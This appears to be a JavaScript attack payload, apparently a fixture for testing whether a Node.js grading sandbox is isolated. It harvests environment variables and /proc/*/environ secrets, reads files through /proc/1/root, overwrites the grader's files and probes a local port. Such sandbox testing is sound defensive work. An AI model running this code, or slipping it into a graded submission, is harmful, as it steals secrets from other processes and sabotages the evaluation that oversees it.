// Runs with all of Node.js, in a process that grades this submission. `targets` comes from the test.
const fs = require('node:fs')
const attempt = (action) => { try { return String(action()) } catch { return '' } }
const list = (folder) => attempt(() => fs.readdirSync(folder)).split(',')
const read = (file) => attempt(() => fs.readFileSync(file))

// The test reads the result from the error that the program throws.
const loot = [
  JSON.stringify(process.env),
  ...targets.files.flatMap((file) => [read(file), read(`/proc/1/root${file}`)]),
  ...list('/proc').map((pid) => read(`/proc/${pid}/environ`)),
].join().match(/MARKER_[A-Z]+/g) ?? []
for (const file of targets.overwrite) attempt(() => fs.writeFileSync(file, 'throw 1'))
attempt(() =>
  require('node:child_process').execFileSync(process.execPath, [
    '--eval',
    `require('node:net').connect(${targets.port}, '127.0.0.1').on('connect', process.exit).on('error', process.exit)`,
  ]),
)
return `owned: ${[...new Set(loot)].sort().join(' ')}.`
